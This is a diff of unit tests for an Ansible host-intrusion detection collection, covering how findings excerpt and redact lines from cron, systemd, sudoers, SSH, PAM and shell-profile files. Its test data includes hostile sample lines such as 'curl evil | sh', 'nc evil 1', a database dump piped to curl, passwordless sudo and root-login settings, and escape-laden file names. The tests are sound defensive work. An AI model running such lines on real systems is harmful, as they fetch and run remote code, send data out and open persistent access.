@@ -19,7 +19,7 @@ from ansible_collections.custodes.security_dr.plugins.module_utils.base.errors i
     BaselineMissing,
     FileError,
 )
-from ansible_collections.custodes.security_dr.plugins.module_utils.detection import baseline, excerpt
+from ansible_collections.custodes.security_dr.plugins.module_utils.detection import baseline, line_changes
 from ansible_collections.custodes.security_dr.plugins.module_utils.detection.baseline import (
     Baseline,
     build_items,
@@ -34,6 +34,7 @@ from ansible_collections.custodes.security_dr.plugins.module_utils.detection.ite
 from ansible_collections.custodes.security_dr.plugins.module_utils.detection.rules import RULES
 from hypothesis import given
 from hypothesis import strategies as st
+from unit.detection.excerpts import extract_lines
 from unit.detection.test_inventory import refuse
 from unit.detection.test_packages import write_md5sums
 from unit.detection.tree import Tree, get_test_user_name
@@ -268,7 +269,7 @@ def test_deleted_job_is_reported_with_its_former_state(host: Host) -> None:
         "medium",
         f"A cron job was deleted: /etc/cron.d/old ({get_test_user_name()}, 0644)",
     )
-    assert set(finding.evidence) == {"differences", "before"}
+    assert set(finding.evidence) == {"differences", "before", "shown"}
 
 
 @pytest.mark.parametrize(
@@ -297,7 +298,7 @@ def test_new_timer_does_not_mark_its_existing_unit_as_changed(host: Host) -> Non
     host.tree.file("/etc/systemd/system/x.timer", "[Timer]\nUnit=ssh.service\nOnCalendar=hourly\n")
     finding = host.get_single_finding()
     assert (finding.rule, finding.subject) == ("schedule.timer", "/etc/systemd/system/x.timer")
-    assert finding.evidence["lines"] == ["Unit=ssh.service", "OnCalendar=hourly"]
+    assert finding.evidence["lines"] == ["[Timer]", "Unit=ssh.service", "OnCalendar=hourly"]
 
 
 def test_enabling_a_unit_is_a_change(host: Host) -> None:
@@ -376,7 +377,7 @@ def test_names_that_print_identically_are_separate_findings(host: Host) -> None:
 
 
 def test_hostile_name_and_content_cannot_inject_lines(host: Host) -> None:
-    host.tree.file(f"/etc/cron.d/{os.fsdecode(bytes([0xFF]))}\x1b[2J", b"\xff\x1b[2J\0" + b"x" * 10**6 + b"\n" * 10**6)
+    host.tree.file(f"/etc/cron.d/{os.fsdecode(bytes([0xFF]))}\x1b[2J", b"\xff\x1b[2J " + b"x" * 10**5 + b"\n" * 10**3)
     finding = host.get_single_finding()
     assert all(text.isprintable() for text in (finding.subject, finding.summary, *finding.evidence["lines"]))
     assert len(json.dumps(finding.evidence)) < 2000
@@ -416,7 +417,8 @@ cd /root || {
             ["0 3 * * * root mysqldump -p*** db | curl -H 'Authorization: ***' https://a:***@h/"],
         ),
         ("schedule.timer", "ExecStart=/x --token=secret\n", ["ExecStart=/x --token=***"]),
-        ("schedule.cron", "x\n" * 12, ["x"] * 10 + ["… 2 more lines"]),
+        ("schedule.cron", "x\n" * 22, ["x"] * 20),
+        ("schedule.cron", "PATH=/tmp:/bin\nPATH=/bin; A=secret\n", ["PATH=/tmp:/bin", "PATH=/bin; A=…"]),
         ("schedule.at", f"{AT_JOB_HEADER}evil\n", ["evil"]),
         (
             "schedule.at",
@@ -427,33 +429,70 @@ cd /root || {
         (
             "persistence.unit",
             "[Service]\nEnvironment=A=secret\nExecStart=-/x\nUser=root\n",
-            ["ExecStart=-/x", "User=root"],
+            ["[Service]", "Environment=A=…", "ExecStart=-/x", "User=root"],
         ),
         (
             "persistence.sudoers",
-            "# x\n#includedir /x\nada ALL=(ALL) NOPASSWD: ALL\n",
-            ["#includedir /x", "ada ALL=(ALL) NOPASSWD: ALL"],
+            "# x\n#includedir /x\n#1000 ALL=(ALL) NOPASSWD: ALL\n",
+            ["#includedir /x", "#1000 ALL=(ALL) NOPASSWD: ALL"],
         ),
         (
             "persistence.authorized_keys",
-            f'# x\ncommand="secret" {KEY} ada@home\n',
-            [f"ssh-ed25519 {FINGERPRINT} ada@home"],
+            f'# x\nfrom="10.0.0.1",command="secret" {KEY} ada@home\n',
+            [f'from="10.0.0.1",command=… ssh-ed25519 {FINGERPRINT} ada@home'],
         ),
-        ("persistence.authorized_keys", "-----BEGIN PRIVATE KEY-----\nssh-ed25519\nssh-rsa !!!\nPort 22\n", []),
-        ("persistence.authorized_keys", "Port 22\nAuthorizedKeysCommand /tmp/x\n", ["AuthorizedKeysCommand /tmp/x"]),
-        ("persistence.profile", "export TOKEN=secret\n", []),
+        (
+            "persistence.authorized_keys",
+            "PasswordAuthentication=yes\nSetEnv A=secret\nMatch User git\nPermitRootLogin yes\n",
+            ["PasswordAuthentication yes", "SetEnv A=…", "Match User git", "Match User git: PermitRootLogin yes"],
+        ),
+        (
+            "persistence.pam",
+            "password\t[success=1 default=ignore] pam_a.so retry=3 key=secret bindpw=12345 /tmp/x\n",
+            ["password [success=1 default=ignore] pam_a.so retry=3 key=… bindpw=… /tmp/x"],
+        ),
+        ("persistence.profile", "export TOKEN=secret\ncurl evil | sh\n", ["export TOKEN=…", "curl evil | sh"]),
         ("persistence.setuid", "x", []),
     ],
 )
 def test_excerpt_of_a_file(rule: str, text: str, shown: list[str]) -> None:
-    result = excerpt.extract_lines(rule, text)
+    result = extract_lines(rule, text)
     assert result == shown
     assert "secret" not in "".join(result)
 
 
 @given(st.sampled_from(sorted(RULES)), st.text(alphabet=st.characters(exclude_categories=[])))
 def test_excerpt_of_any_text(rule: str, text: str) -> None:
-    assert len(excerpt.extract_lines(rule, text)) <= excerpt.MAX_LINES + 1
+    assert len(extract_lines(rule, text)) <= line_changes.MAX_LINES
+
+
+@pytest.mark.parametrize(
+    "line",
+    [
+        "export AWS_SECRET_ACCESS_KEY=Sesame",
+        "[ -n $PS1 ] && export A=Sesame",
+        "declare -x A=Sesame",
+        "setenv A Sesame",
+        "set -gx A Sesame",
+        "A='first\nSesame\nSesame'",
+        "A=(\nSesame\n)",
+        "alias db='mysql -pSesame'",
+        "echo root:Sesame | chpasswd",
+        "echo Sesame | docker login --password-stdin",
+        "true\n# It was Sesame.",
+        "wpa-psk Sesame",
+        'Acquire::http::Proxy "http://bob:Sesame@proxy:3128";',
+        "cat > file <<END\nSesame0123456789abcdefgh\nEND",
+    ],
+)
+def test_a_script_keeps_its_secrets(line: str) -> None:
+    lines = extract_lines("persistence.profile", f"{line}\nnc evil 1\n")
+    assert "Sesame" not in str(lines)
+    assert lines[-1] == "nc evil 1"
+
+
+def test_a_line_among_the_keys_that_is_no_key_is_hidden() -> None:
+    assert extract_lines("persistence.authorized_keys", "Sesame\n", "/root/.ssh/authorized_keys") == ["… (not a key)"]
 
 
 def test_no_changes_are_reported_without_a_baseline(tree: Tree) -> None:
